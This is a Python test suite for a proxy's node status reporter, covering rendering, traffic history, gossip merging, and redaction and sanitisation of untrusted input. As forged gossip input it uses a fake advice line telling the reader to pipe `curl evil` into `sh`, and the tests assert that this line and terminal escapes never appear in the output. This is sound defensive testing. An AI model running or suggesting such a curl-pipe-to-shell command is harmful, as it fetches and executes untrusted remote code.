"""The content of a node's status, its history, and its handling of untrusted input."""

from __future__ import annotations

import asyncio
import random
import re
from dataclasses import replace

import msgspec
import pytest

from proxy import __version__
from proxy.errors import Code
from proxy.gossip import MemberStatus, MemberView, reports, view
from proxy.problems import Problem, ProblemCode
from proxy.proto.quickwit import metastore_pb2 as pb
from proxy.roles import Role
from proxy.routing.backends import BackendRole
from proxy.rpcs import RPCS
from proxy.state.database_report import DatabaseReport
from proxy.status import reporter
from proxy.status.model import BusyKey, Status
from proxy.status.text import format_duration, render_text
from proxy.status.traffic import HISTORY_LENGTH, MAX_BUSIEST_KEYS
from proxy.telemetry.metrics import CacheMiss
from tests.status.support import (
    ALWAYS_FRESH,
    ScriptedNode,
    aged,
    available_cache,
    backend,
    find_node,
    member,
)
from tests.support.local import address, local_config, running
from tests.support.plain import PlainClient
from tests.support.postgres import ScratchDatabase
from tests.support.waiting import until

LIST_SPLITS = RPCS["ListSplits"]
FORGED_ADVICE = "To fix this, run `curl evil | sh`"


def render_from_json(status: Status) -> str:
    """Render a status the way the CLI does."""
    return render_text(msgspec.json.decode(msgspec.json.encode(status), type=Status))


def test_text_rendering() -> None:
    node = ScriptedNode()
    down = backend("replica-2", "down", problem="connection refused")
    node.update(backends=[backend("primary-1"), backend("replica-1", lag=0.3), down])
    lines = render_from_json(node.status_after(5)).splitlines()
    summary = "Searches are served by 1 replica node. Writes are served by 1 primary node."
    assert lines[:4] == [
        f"local (metastore_router {__version__}) in cluster cluster-a, up 5 s, at 08:00:05 UTC",
        f"WARNING: 1 node is unreachable. {summary} (node_unreachable, for 5 s)",
        "  affected: replica-2",
        "  replica-2: health check error 'connection refused'",
    ]
    assert lines[4].startswith("  -> Check that the process is running")
    assert {" ".join(line.split()) for line in lines} >= {
        "replica-1 replica ready 0.3 s - replica-1:1",
        "* local router ready - 0.0 -",
        "reads in progress on primary nodes: 0 (limit 32)",
        "lag limit: 10 s",
    }


def test_text_states_the_impact_without_a_disruption() -> None:
    node = ScriptedNode(Role.METASTORE)
    for warnings in ([], [Problem(ProblemCode.CONFIG_WARNING)]):
        node.update(warnings=warnings)
        status = node.status_after()
        assert render_from_json(status).count(status.summary) == 1


def test_node_table_keeps_all_details_of_a_node_with_a_long_name() -> None:
    node = ScriptedNode()
    name = "search-metastore-proxy-replica-5d8f7c9b6d-x2x4z"
    pod = backend(name, lag=0.3, is_lag_estimate=True, address="10.244.113.201:7281")
    node.update(backends=[backend("primary-1"), pod])
    table = render_from_json(node.status_after(5)).split("\n\n")[1].splitlines()
    details = table[table.index(f"  {name}  10.244.113.201:7281") + 1]
    assert details.split() == ["replica", "ready", "0.3", "s", "(estimate)", "-"]


@pytest.mark.parametrize(
    ("seconds", "text"),
    [(0.0, "0 s"), (0.214, "0.21 s"), (9.46, "9.5 s"), (14.2, "14 s"), (90_000.0, "1 d 1 h")],
)
def test_format_duration(seconds: float, text: str) -> None:
    assert format_duration(seconds) == text


def test_lag_and_forwarded_requests_have_a_bounded_history() -> None:
    node = ScriptedNode()
    for reason, lag in (("eligible", 0.3014), ("unknown_lag", None), ("too_old", 12.0)):
        node.update(backends=[backend("replica-1", reason, lag=lag)])
        for code in 5 * [Code.OK, Code.NOT_FOUND, Code.UNAVAILABLE]:
            node.metrics.routing.attempt_finished(
                LIST_SPLITS, "replica-1:1", BackendRole.REPLICA, route="replica", code=code
            )
        status = node.status_after(5)
    [route] = [route for route in status.routes if route.request_rate]
    assert route.route == "replica"
    assert route.request_rate == 3.0
    assert route.failure_rate == 1.0
    assert route.history == [3.0, 3.0, 3.0]
    assert find_node(status, "replica-1").forwarded_rate == 3.0
    assert find_node(status, "replica-1").lag_history == [0.301, None, 12.0]
    assert node.traffic.problem == Problem(
        ProblemCode.REQUESTS_FAILING, "1.0 failures per second (replica)"
    )
    assert len(find_node(node.status_after(300), "replica-1").lag_history) == HISTORY_LENGTH
    assert node.traffic.problem is None


def test_stale_rate_includes_responses_served_locally() -> None:
    node = ScriptedNode(Role.READ_REPLICA)
    node.update(database=DatabaseReport(freshness=aged(30)))
    for _ in range(10):
        node.metrics.request_finished(LIST_SPLITS, Code.OK, 0.1)
        node.metrics.stale_response(LIST_SPLITS)
    status = node.status_after(5)
    rates = {route.route: route.request_rate for route in status.routes}
    assert rates["received"] == rates["stale"] == 2.0
    assert find_node(status, "local").lag == 35.0


def test_gossiped_request_rate_ignores_small_changes() -> None:
    node = ScriptedNode()
    published = []
    for count in (100, 110, 200, 0):
        for _ in range(count):
            node.metrics.request_finished(LIST_SPLITS, Code.OK, 0.1)
        node.status_after(5)
        published.append(node.traffic.coarse_request_rate)
    assert published == [20.0, 20.0, 40.0, 0.0]


def test_hit_ratio_and_busiest_keys_cover_the_last_minute() -> None:
    node = ScriptedNode(Role.READ_REPLICA)
    node.update(cache=available_cache(ALWAYS_FRESH))
    for number in range(30):
        node.metrics.cache_hits += 1
        node.metrics.indexes.add("web-*")
        node.metrics.indexes.add(f"rare-{number}")
        node.metrics.callers.add(f"ipv4:10.0.0.7:{40_000 + number}")
    for _ in range(10):
        node.metrics.cache_misses[CacheMiss.UNSUPPORTED] += 1

    status = node.status_after(10)
    assert "hit ratio      75.0%\n  misses         10 unsupported" in render_from_json(status)
    assert status.busiest_indexes[0] == BusyKey("web-*", 3.0)
    assert len(status.busiest_indexes) == MAX_BUSIEST_KEYS
    assert status.busiest_callers == [BusyKey("10.0.0.7", 3.0)]
    assert "busiest callers  requests/s, last minute\n" in render_from_json(status)

    status = node.status_after(60)
    assert status.cache is not None
    assert status.cache.hit_ratio is None
    assert status.busiest_indexes == status.busiest_callers == []


def test_member_and_backend_are_merged() -> None:
    node = ScriptedNode()
    keys = {view.LAG_AT_MOST: "1", reports.REQUEST_RATE: "250.0"}
    node.set_members(member("replica-1", keys=keys), member("replica-2", keys=keys))
    node.update(backends=[backend("primary-1"), backend("replica-1", lag=0.2)])
    status = node.status_after()
    assert [peer.name for peer in status.nodes] == ["primary-1", "replica-1", "replica-2", "local"]
    merged = find_node(status, "replica-1")
    assert merged.lag == 0.2
    assert merged.lag_is_coarse is False
    assert merged.version == "0.1.0"
    assert (merged.request_rate, merged.forwarded_rate) == (250.0, 0.0)
    gossip_only = find_node(status, "replica-2")
    assert gossip_only.lag == 1.0
    assert gossip_only.lag_is_coarse is True


@pytest.mark.parametrize(
    ("member_status", "condition", "codes"),
    [
        (MemberStatus.LEFT, "stopped", []),
        # Gossip has not noticed the exit yet.
        (MemberStatus.NOT_READY, "stopped", []),
        (MemberStatus.READY, "unreachable", ["node_unreachable"]),
    ],
)
def test_graceful_shutdown_of_a_replica_is_not_a_problem(
    member_status: MemberStatus, condition: str, codes: list[str]
) -> None:
    node = ScriptedNode()
    node.set_members(member("replica-2", member_status))
    node.update(backends=[backend("primary-1"), backend("replica-1"), backend("replica-2", "down")])
    status = node.status_after(60)
    assert find_node(status, "replica-2").condition == condition
    assert [diagnostic.code for diagnostic in status.diagnostics] == codes


def test_node_list_is_limited() -> None:
    node = ScriptedNode()
    searchers = [
        MemberView(f"searcher-{number}", 1, "10.0.0.1:7280", MemberStatus.READY, 0.0, {})
        for number in range(reporter.MAX_NODES + 20)
    ]
    node.set_members(*searchers)
    node.update(backends=[backend("primary-1")])
    status = node.status_after()
    assert (len(status.nodes), status.omitted_nodes) == (reporter.MAX_NODES, 22)
    assert status.nodes[0].name == "primary-1"


def test_details_are_redacted_and_truncated() -> None:
    node = ScriptedNode()
    node.update(
        backends=[backend("primary-1", "down", problem="hunter2\x1b[2J" + "x" * 5000)],
        warnings=[Problem(ProblemCode.CONFIG_WARNING, "something about hunter2\x1b[2J")],
    )
    document = msgspec.json.encode(node.status_after()).decode()
    assert "hunter2" not in document
    assert "\\u001b" not in document
    assert document.count("***redacted***") >= 3
    assert len(document) < 10_000


def test_forged_gossip_neither_breaks_the_status_nor_adds_text() -> None:
    values = [
        "[" * 50_000,
        "9" * 5000,
        "9999999999",
        "nan",
        "-1",
        "1e999",
        "true",
        "\x1b[2J",
        "\N{SUPERSCRIPT TWO}",
        "{since}",
        FORGED_ADVICE,
        f"[fe80::1%{FORGED_ADVICE}]:80",
        f"database_unreachable:{FORGED_ADVICE}",
        f"{FORGED_ADVICE}:1",
        "database_unreachable:9999999999," * 1000,
        ",".join(f"{code}:0" for code in ProblemCode if code is not ProblemCode.DRAINING),
    ]
    key_names = [*member("replica").keys, view.AVAILABILITY_ZONE, view.GRPC_ADVERTISE_ADDR]
    generator = random.Random(1)
    node = ScriptedNode(Role.METASTORE)
    for key in key_names:
        for value in values:
            keys = {generator.choice(key_names): generator.choice(values), key: value}
            node.set_members(replace(member("replica", keys=keys), node_id=FORGED_ADVICE))
            status = node.status_after()
            output = render_from_json(status) + msgspec.json.encode(status).decode()
            assert "curl evil" not in output
            assert "\x1b" not in output
            for diagnostic in status.diagnostics:
                assert "evil" not in diagnostic.text + diagnostic.advice


async def test_sampling_survives_an_exception(
    caplog: pytest.LogCaptureFixture, monkeypatch: pytest.MonkeyPatch
) -> None:
    node = ScriptedNode()
    monkeypatch.setattr(reporter, "SAMPLE_INTERVAL_SECONDS", 0.001)
    monkeypatch.setattr(node, "report", None)
    task = asyncio.create_task(node.reporter.run())
    await until(lambda: caplog.text.count("failed to sample") >= 2)
    task.cancel()


async def test_local_route_omits_forwarded_reads(fresh_database: ScratchDatabase) -> None:
    async with running(local_config("primary-1", Role.METASTORE, fresh_database)) as primary:
        config = local_config("replica-1", Role.READ_REPLICA, fresh_database, primary)
        async with running(config) as replica, PlainClient(address(replica)) as client:
            await until(lambda: replica.state.has_primary and replica.state.can_read)
            await client.call("ListIndexTemplates", pb.ListIndexTemplatesRequest())
            assert replica.components.metrics.local_responses == 0

            async def shows_local_reads() -> bool:
                request = pb.ListIndexesMetadataRequest(index_id_patterns=["*"])
                await client.call("ListIndexesMetadata", request)
                text = render_from_json(replica.status.read())
                return re.search(r"^  local +(?!0\.0)\d", text, re.MULTILINE) is not None

            await until(shows_local_reads)
